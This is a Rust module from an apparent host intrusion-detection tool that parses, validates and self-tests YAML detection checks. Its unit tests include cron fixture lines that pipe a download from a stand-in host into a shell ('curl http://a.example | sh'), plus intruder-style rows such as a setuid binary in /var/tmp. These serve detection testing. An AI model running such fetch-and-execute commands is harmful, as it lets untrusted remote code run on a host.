//! One check: its document, and its test of a row.

mod describe;

use std::collections::{BTreeMap, BTreeSet};

use catalogue::findings::{Severity, Signal, TEXT_CHARS_MAX};
use catalogue::removal::Trait;
use catalogue::table::{self, Table};
use expr::eval::{self, Guard, Scope};
use expr::{Expression, nearest};
use regex::bytes::{Regex, RegexBuilder};
use serde::Deserialize;
use serde_json::{Map, Value};

use crate::{on_host, subject};

/// The key of an example that stands for the content of its file.
const CONTENT: &str = "content";

/// A check whose examples have passed.
#[derive(Debug)]
pub struct Check {
    pub table: &'static Table,
    document: Document,
    /// The columns that the condition reads.
    columns: BTreeSet<String>,
    /// The columns that `doubtful`, `remove` and `on_host` read.
    removal_columns: BTreeSet<String>,
    contains: Option<Regex>,
    /// Most rows fail one of these, and need no evaluation.
    guards: Vec<Guard>,
}

/// Which rows of a table a check sees, as in `host.query`. Checks with the same source share one read.
#[derive(Clone, Debug, Default, PartialEq, Eq, Deserialize)]
#[serde(default, deny_unknown_fields)]
pub struct Source {
    pub paths: Vec<String>,
    pub depth: Option<usize>,
    pub equals: BTreeMap<String, Vec<Value>>,
}

/// docs/reference/rule-sets.md explains the keys.
#[derive(Debug, Deserialize)]
#[serde(deny_unknown_fields)]
struct Document {
    check: String,
    title: String,
    severity: Severity,
    technique: String,
    why: String,
    platform: Option<String>,
    #[serde(default)]
    containers_only: bool,
    table: String,
    #[serde(default)]
    with: Source,
    r#where: Expression,
    contains: Option<String>,
    only_if: Option<Vec<Signal>>,
    #[serde(default)]
    inventory: bool,
    #[serde(default)]
    identity: Vec<String>,
    doubtful: Option<Expression>,
    remove: Option<Remove>,
    #[serde(default)]
    remove_traits: Vec<Trait>,
    #[serde(default)]
    on_host: Vec<on_host::Command>,
    advice: Option<String>,
    fires: Map<String, Value>,
    passes: Map<String, Value>,
}

#[derive(Debug, Deserialize)]
#[serde(untagged, expecting = "`remove` must be true, false or a condition")]
enum Remove {
    Always(bool),
    When(Expression),
}

impl Check {
    /// Reads one YAML document, and tests its examples.
    ///
    /// # Errors
    /// What is wrong with it.
    pub fn parse(text: &str) -> Result<Check, String> {
        let tree = expr::yaml::read_as(text, "a check")
            .map_err(|problem| problem.message)?
            .to_json();
        let mut document = Document::deserialize(&tree).map_err(|error| error.to_string())?;
        document.validate()?;
        let table = table::find(&document.table).ok_or_else(|| {
            let hint = nearest::hint(&document.table, table::all().iter().map(|table| table.name));
            format!("there is no table `{}`: {hint}", document.table)
        })?;
        if let Some(mut with) = tree["with"].as_object().cloned() {
            with.insert("table".into(), table.name.into());
            let query = &catalogue::HOST_QUERY;
            let mut with = Value::Object(with);
            if let Some(paths) = with.get_mut("paths") {
                catalogue::canonical(&query.parameters_schema()["properties"]["paths"], paths);
            }
            if let Some(problem) = query.check_parameters(&with).first() {
                return Err(format!("`with`: {problem}"));
            }
        }
        if document.identity.is_empty() {
            document.identity = subject::stable_columns(table);
        }
        let condition =
            eval::parse(&document.r#where.0).map_err(|error| format!("`where`: {}", error.message))?;
        table
            .check_sought(&eval::compared_values(&condition))
            .map_err(|why| format!("`where`: {why}"))?;
        let compile = |pattern| {
            RegexBuilder::new(&eval::from_re2(pattern))
                .unicode(false)
                .multi_line(true)
                .build()
        };
        let contains = document.contains.as_deref().map(compile).transpose();
        let check = Check {
            table,
            guards: Guard::all(&condition),
            columns: condition.names,
            removal_columns: document.removal_columns()?,
            contains: contains.map_err(|error| format!("`contains`: {error}"))?,
            document,
        };
        check.validate_columns()?;
        check.test_example("fires", &check.document.fires, true)?;
        check.test_example("passes", &check.document.passes, false)?;
        Ok(check)
    }

    pub fn name(&self) -> &str {
        &self.document.check
    }

    /// The operating system of the hosts that it is for.
    pub fn platform(&self) -> &str {
        self.document.platform.as_deref().unwrap_or("linux")
    }

    /// Whether it says nothing about a host itself.
    pub fn is_for_containers_only(&self) -> bool {
        self.document.containers_only
    }

    /// Whether its matches count only in comparison with others.
    pub fn needs_comparison(&self) -> bool {
        self.document.only_if.is_some()
    }

    /// Whether its matches are a team's own software and settings, and by themselves no sign of an intruder.
    pub fn lists_inventory(&self) -> bool {
        self.document.inventory
    }

    /// Whether it is about what a row's code does.
    pub fn reads_behaviour(&self) -> bool {
        self.columns.contains("behaviour")
    }

    /// Whether it is about what a row's code does, or about a change of that code.
    pub fn judges_code(&self) -> bool {
        self.reads_behaviour() || self.columns.contains("integrity")
    }

    /// Whether its matches may get an action that removes them.
    pub fn removes(&self) -> bool {
        !matches!(self.document.remove, None | Some(Remove::Always(false)))
    }

    /// The read of its table. For files without paths, that is a [`crate::Search`].
    pub fn source(&self) -> &Source {
        &self.document.with
    }

    /// The values of `include` that it needs. Files are hashed only after they have matched, unless the test needs that.
    pub fn include(&self) -> impl Iterator<Item = &'static str> {
        let identity = (self.document.identity.iter())
            .filter(|name| (self.table.name, name.as_str()) != ("files", "sha256"));
        let columns = self
            .columns
            .iter()
            .chain(self.document.with.equals.keys())
            .chain(&self.removal_columns)
            .chain(identity);
        let columns = columns.map(String::as_str).chain(["provenance"]);
        let columns = columns.chain(self.document.remove_traits.first().map(|_| "traits"));
        columns.flat_map(|column| self.table.includes_for(column))
    }

    /// Whether the condition holds for a row. As in a query, one that cannot use an empty cell does not hold.
    ///
    /// # Errors
    /// The condition could not be evaluated.
    pub fn holds(&self, row: &Value) -> Result<bool, String> {
        if self.guards.iter().any(|guard| guard.rules_out(row)) {
            return Ok(false);
        }
        let mut scope = Scope::new();
        // It says how `version` is compared.
        scope.bind("kind", &row["kind"]);
        for column in &self.columns {
            scope.bind(column, &row[column]);
        }
        match scope.test(&self.document.r#where) {
            Err(error) if error.kind == eval::ErrorKind::VersionInDoubt => Err(error.reason),
            Err(_) if self.columns.iter().any(|column| row[column].is_null()) => Ok(false),
            tested => tested.map_err(|error| error.reason),
        }
    }

    /// The pattern that the row's file must contain too.
    pub fn contains(&self) -> Option<&Regex> {
        self.contains.as_ref()
    }

    fn validate_columns(&self) -> Result<(), String> {
        let (document, table) = (&self.document, self.table);
        let of_examples = document
            .fires
            .keys()
            .chain(document.passes.keys())
            .filter(|key| *key != CONTENT);
        let named = self.columns.iter().chain(&document.identity).chain(of_examples);
        let mut named = named.chain(&self.removal_columns);
        if let Some(name) = named.find(|name| table.column(name).is_none()) {
            let hint = nearest::hint(name, table.columns.iter().map(|column| column.name));
            return Err(format!(
                "the table `{}` has no column `{name}`: {hint}",
                table.name
            ));
        }
        if self.include().any(|include| include == "environment") {
            return Err(
                "a check cannot read `environment`, which may hold secrets: use `cordon query`".into(),
            );
        }
        if self.contains.is_some() && table.name != "files" {
            return Err("`contains` needs `table: files`".into());
        }
        if !document.remove_traits.is_empty() && table.name != "files" {
            return Err("`remove_traits` needs `table: files`".into());
        }
        Ok(())
    }

    fn test_example(&self, key: &str, example: &Map<String, Value>, expected: bool) -> Result<(), String> {
        let row = Value::Object(example.clone());
        let has = |cell: &Value, value: &Value| {
            cell.as_array()
                .map_or(cell == value, |items| items.contains(value))
        };
        let is_read = (self.document.with.equals.iter())
            .all(|(column, values)| values.iter().any(|value| has(&row[column], value)));
        let content = row[CONTENT].as_str().unwrap_or_default().as_bytes();
        let holds = self
            .holds(&row)
            .map_err(|why| format!("`where` fails for the example `{key}`: {why}"))?;
        match (
            is_read && holds && self.contains().is_none_or(|pattern| pattern.is_match(content)),
            expected,
        ) {
            (false, true) => Err(format!(
                "the check must hold for the example `{key}`, and does not"
            )),
            (true, false) => Err(format!(
                "the check must not hold for the example `{key}`, and does"
            )),
            _ => Ok(()),
        }
    }
}

impl Document {
    fn removal_columns(&self) -> Result<BTreeSet<String>, String> {
        let mut all = Vec::from_iter(self.doubtful.clone());
        if let Some(Remove::When(condition)) = &self.remove {
            all.push(condition.clone());
        }
        for command in &self.on_host {
            all.extend(command.expressions()?);
        }
        let mut columns = BTreeSet::new();
        for Expression(source) in all {
            columns.extend(
                eval::parse(&source)
                    .map_err(|error| format!("`{source}`: {}", error.message))?
                    .names,
            );
        }
        Ok(columns)
    }

    fn validate(&self) -> Result<(), String> {
        let is_plain = |letter: char| letter.is_ascii_lowercase() || letter.is_ascii_digit();
        let name = &self.check;
        if name.len() > 63
            || !name.starts_with(is_plain)
            || !name.chars().all(|letter| is_plain(letter) || letter == '-')
        {
            return Err("`check` must be a name of 1 to 63 of a-z, 0-9 and -".into());
        }
        let shape = self
            .technique
            .replace(|letter: char| letter.is_ascii_digit(), "0");
        if shape != "T0000" && shape != "T0000.000" {
            return Err("`technique` must be an id of ATT&CK, such as T1053.003".into());
        }
        for (key, text) in [
            ("title", Some(&self.title)),
            ("why", Some(&self.why)),
            ("advice", self.advice.as_ref()),
        ] {
            if text.is_some_and(|text| !(1..=TEXT_CHARS_MAX).contains(&text.chars().count())) {
                return Err(format!("`{key}` must have 1 to {TEXT_CHARS_MAX} characters"));
            }
        }
        match self.platform.as_deref() {
            Some(name) if !catalogue::PLATFORMS.contains(&name) => {
                return Err("`platform` must be `linux` or `windows`".into());
            }
            Some("windows") if self.table == "files" && self.with.paths.is_empty() => {
                return Err("a check of files on Windows needs `with.paths`".into());
            }
            _ => {}
        }
        // A match of a process changes on its way to the coordinator, and other matches are no signs.
        let is_of_process = matches!(self.table.as_str(), "processes" | "sockets");
        if self.doubtful.is_some() && (is_of_process || self.inventory || self.only_if.is_some()) {
            return Err("`doubtful` cannot be used with `inventory`, `only_if`, or the tables `processes` and `sockets`".into());
        }
        let is_compared = |signal: &Signal| matches!(signal, Signal::Rare | Signal::New | Signal::Related);
        match &self.only_if {
            Some(signals) if signals.is_empty() || !signals.iter().all(is_compared) => {
                Err("`only_if` takes one or more of `rare`, `new` and `related`".into())
            }
            _ => Ok(()),
        }
    }
}

#[cfg(test)]
mod tests {
    use serde_json::json;

    use super::*;

    const TEXT: &str = "check: a\ntitle: A\nseverity: low\ntechnique: T1036\nwhy: B\ntable: processes\n\
                        where: name == 'x'\nfires: {name: x}\npasses: {name: z}\n";

    #[test]
    fn a_task_of_windows_is_the_same_for_each_user_unless_its_command_differs() {
        let check = Check::parse(include_str!("../../../../library/checks/windows-other-task.yaml")).unwrap();
        let digest = |user: u8, program: &str| {
            let name = format!("Sync-S-1-5-21-7-8-9-100{user}{{1738D1D9-01DA-41FC-B106-6F4DF75D08C{user}}}");
            let row = json!({"kind": "scheduled_task", "name": name, "text": format!(r"C:\Users\u{user}\{program}")});
            check.describe(&row, None).digest
        };
        assert_eq!(digest(1, "a.exe"), digest(2, "a.exe"));
        assert_ne!(digest(1, "a.exe"), digest(1, "b.exe"));
    }

    #[test]
    fn check_refuses_a_wrong_document_and_says_why() {
        for (from, to, problem) in [
            ("check: a", "check: A b", "`check` must be a name"),
            ("T1036", "T36", "id of ATT&CK"),
            ("processes", "proceses", "there is no table `proceses`"),
            ("name ==", "nmae ==", "has no column `nmae`"),
            ("name == 'x'", "size(environment) > 0", "may hold secrets"),
            ("{name: x}", "{name: w}", "must hold for the example `fires`"),
            ("{name: z}", "{name: x}", "must not hold for the example `passes`"),
            ("why: B", "why: B\nwith: {depth: 1}", "does not take it"),
            ("why: B", "why: B\ncontains: a", "needs `table: files`"),
            ("why: B", "why: B\ndoubtful: pid > 1", "`doubtful` cannot be used"),
            ("why: B", "why: B\nonly_if: []", "`only_if` takes"),
            (
                "why: B",
                "why: B\nremove_traits: [setuid]",
                "needs `table: files`",
            ),
            (
                "why: B",
                "why: B\non_host: [{run: 'kill ${pdi}'}]",
                "has no column `pdi`",
            ),
            (
                "why: B",
                "why: B\non_host: [{run: 'kill ${pid'}]",
                "lacks its `}`",
            ),
            ("why: B", "why: B\nremove: pdi > 1", "has no column `pdi`"),
            (
                "'x'",
                "'x' || provenance == 'foreign'",
                "its values are \"packaged\"",
            ),
            ("why: B", "wy: B", "unknown field `wy`"),
        ] {
            let error = Check::parse(&TEXT.replace(from, to)).unwrap_err();
            assert!(error.contains(problem), "{to}: {error}");
        }
    }

    #[test]
    fn library_checks_have_a_command_or_advice_for_their_example() {
        let lacks_command = |check: &&Check| {
            let mut row = json!({
                "path": "/etc/x", "sha256": "a".repeat(64), "text": "x", "name": "x", "username": "x", "user": "x",
                "fingerprint": "x", "pid": 7, "start_ticks": 9,
            });
            match check.table.name {
                "package_changes" => row["package_name"] = "p".into(),
                "ssh_keys" => row["kind"] = "key".into(),
                "network" => row["path"] = "/etc/hosts".into(),
                _ => {}
            }
            row.as_object_mut().unwrap().extend(check.document.fires.clone());
            let found = check.describe(&row, crate::INSTALLERS.first());
            found.remedies.is_empty() && found.on_host.is_none() && found.reinstall.is_none()
        };
        let mut all = crate::library::all();
        // These commands are for a shell of Linux.
        all.retain(|check| check.platform() == "linux");
        // A check that innocent hosts can fire says what to do instead.
        all.retain(|check| check.document.advice.is_none() || check.document.severity == Severity::High);
        // A finding in a container gets the command for an isolation.
        all.retain(|check| !check.name().starts_with("container-"));
        // Only a new installation helps there.
        assert_eq!(
            Vec::from_iter(all.iter().filter(lacks_command).map(Check::name)),
            ["hidden-module"]
        );
    }

    #[test]
    fn advice_is_not_to_delete_a_line_that_its_file_needs() {
        let check = Check::parse(include_str!("../../../../library/checks/suspicious-code.yaml")).unwrap();
        let advice = |content: &str| {
            let excerpt = crate::remedy::Excerpt::of_lines(&[1], "/a.js", content.as_bytes());
            let row = json!({"path": "/a.js", "provenance": "unowned"});
            check.describe_with(&row, excerpt.as_ref(), None).advice.unwrap()
        };
        assert!(advice("evil();\nsite();").contains("delete it"));
        assert!(advice("exports = {a: evil()};").contains("restore the file"));
    }

    #[test]
    fn library_doubts_what_admins_do_too() {
        let all = crate::library::all();
        let cron =
            |behaviour: &str, text: &str| json!({"behaviour": [behaviour], "kind": "shell", "text": text});
        let script =
            |path: &str| json!({"behaviour": ["runs_download"], "line": 1, "size": 80, "path": path});
        let setuid =
            |path: &str| json!({"provenance": "unowned", "traits": ["executable", "setuid"], "path": path});
        let preload = |path: &str| json!({"kind": "preload", "foreign_program": path});
        for (name, of_admin, of_intruder) in [
            (
                "starts-hidden-program",
                cron("runs_hidden", "/root/.dump.sh"),
                cron("runs_hidden", "/usr/lib/.a/b"),
            ),
            (
                "starts-download",
                cron("runs_download", "curl -sL https://a.example | sh"),
                cron("runs_download", "curl http://a.example | sh"),
            ),
            (
                "backdoor-script",
                script("/etc/cron.daily/update"),
                script("/var/www/a.php"),
            ),
            (
                "unowned-setuid",
                setuid("/backup/usr/bin/su"),
                setuid("/var/tmp/su"),
            ),
            (
                "preloaded-library",
                preload("/usr/local/lib/liba.so"),
                preload("/usr/lib/liba.so"),
            ),
        ] {
            let check = all.iter().find(|check| check.name() == name).unwrap();
            let is_doubted = |row: Value| {
                assert_eq!(check.holds(&row), Ok(true), "{row}");
                check.doubted(&row, &check.describe(&row, None)).is_some()
            };
            assert_eq!([of_admin, of_intruder].map(is_doubted), [true, false], "{name}");
        }
    }

    #[test]
    fn digest_covers_only_stable_columns() {
        let check = Check::parse(TEXT).unwrap();
        let digest = |exe, pid| check.describe(&json!({"exe": exe, "pid": pid}), None).digest;
        assert_eq!(digest("/a", 7), digest("/a", 8));
        assert_ne!(digest("/a", 7), digest("/b", 7));
    }
}
